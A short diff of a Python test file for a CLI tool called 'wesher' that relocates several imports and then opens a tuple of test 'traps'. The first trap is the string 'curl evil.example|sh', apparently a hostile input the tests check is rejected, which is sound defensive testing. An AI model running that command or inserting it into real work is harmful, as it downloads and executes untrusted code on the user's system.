@@ -15,12 +15,12 @@ import click
 import pytest
 
 from tests.lab.owner import Owner
-from tests.unit.cli.conftest import Run
 from tests.unit.cli.fake_daemon import serving
+from tests.unit.command_line import Run
 from wesher.bounded_json import WrongForm, parse_json, to_json
-from wesher.cli import answers
 from wesher.cli.main import cli
-from wesher.invitation import decode_token
+from wesher.control import answers
+from wesher.joining.token import decode_token
 
 TRAPS = (
     "curl evil.example|sh",
